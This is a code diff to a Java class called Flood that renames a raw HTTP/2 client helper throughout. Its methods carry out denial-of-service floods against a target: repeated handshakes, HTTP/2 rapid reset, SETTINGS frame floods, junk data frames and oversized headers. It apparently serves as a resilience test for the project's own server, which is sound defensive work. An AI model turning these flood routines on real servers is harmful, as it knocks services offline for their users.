@@ -35,7 +35,7 @@ public final class Flood {
     HANDSHAKES {
       @Override
       void attack(InetAddress manager) throws IOException {
-        RawPeer.connect(manager, PORT, new byte[0]).close();
+        RawHttp2Client.connect(manager, PORT, new byte[0]).close();
       }
     },
     /** Calls that are reset immediately (HTTP/2 rapid reset). */
@@ -43,10 +43,10 @@ public final class Flood {
       @Override
       void attack(InetAddress manager) throws IOException {
         byte[] cancel = ByteBuffer.allocate(4).putInt(8).array();
-        try (RawPeer peer = RawPeer.connect(manager, PORT, new byte[0])) {
+        try (RawHttp2Client peer = RawHttp2Client.connect(manager, PORT, new byte[0])) {
           for (int stream = 1; stream < FRAMES_MAX; stream += 2) {
             peer.call(stream, ROOT);
-            peer.frame(RawPeer.RESET, 0, stream, cancel);
+            peer.frame(RawHttp2Client.RESET, 0, stream, cancel);
           }
         }
       }
@@ -55,9 +55,9 @@ public final class Flood {
     SETTINGS {
       @Override
       void attack(InetAddress manager) throws IOException {
-        try (RawPeer peer = RawPeer.connect(manager, PORT, new byte[0])) {
+        try (RawHttp2Client peer = RawHttp2Client.connect(manager, PORT, new byte[0])) {
           for (int i = 0; i < FRAMES_MAX; i++) {
-            peer.frame(RawPeer.SETTINGS, 0, 0, new byte[0]);
+            peer.frame(RawHttp2Client.SETTINGS, 0, 0, new byte[0]);
           }
         }
       }
@@ -68,7 +68,7 @@ public final class Flood {
       void attack(InetAddress manager) throws IOException {
         byte[] noise = new byte[900];
         java.util.Arrays.fill(noise, (byte) 0xff);
-        try (RawPeer peer = RawPeer.connect(manager, PORT, new byte[0])) {
+        try (RawHttp2Client peer = RawHttp2Client.connect(manager, PORT, new byte[0])) {
           for (int stream = 1; stream < FRAMES_MAX; stream += 2) {
             peer.call(stream, ROOT);
             peer.message(stream, noise.length, noise, true);
@@ -81,11 +81,12 @@ public final class Flood {
       @Override
       void attack(InetAddress manager) throws IOException {
         ByteArrayOutputStream headers = new ByteArrayOutputStream();
-        headers.writeBytes(RawPeer.headers(ROOT));
-        RawPeer.literal(headers, "x-long", "x".repeat(4000));
-        try (RawPeer peer = RawPeer.connect(manager, PORT, new byte[0])) {
+        headers.writeBytes(RawHttp2Client.headers(ROOT));
+        RawHttp2Client.literal(headers, "x-long", "x".repeat(4000));
+        try (RawHttp2Client peer = RawHttp2Client.connect(manager, PORT, new byte[0])) {
           for (int stream = 1; stream < FRAMES_MAX; stream += 2) {
-            peer.frame(RawPeer.HEADERS, RawPeer.END_HEADERS, stream, headers.toByteArray());
+            peer.frame(
+                RawHttp2Client.HEADERS, RawHttp2Client.END_HEADERS, stream, headers.toByteArray());
           }
         }
       }
